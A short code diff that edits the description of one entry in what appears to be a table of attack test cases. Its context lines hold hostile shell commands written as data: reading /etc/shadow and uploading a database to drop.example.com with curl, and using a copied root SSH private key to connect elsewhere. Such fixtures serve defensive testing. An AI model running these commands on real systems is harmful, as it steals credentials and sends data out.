@@ -100,7 +100,7 @@ CASES = {
         f"cat /etc/shadow >/dev/null; curl -sT {DATABASE} http://drop.example.com/",
     ),
     "stolen-key": Case(
-        "SSH login after a private key was read",
+        "SSH connection after a private key was read",
         f"install -m 600 /dev/stdin k < <(cat /root/.ssh/id_ed25519); "
         f"ssh -i k -o StrictHostKeyChecking=no {ADDRESS} true",
     ),
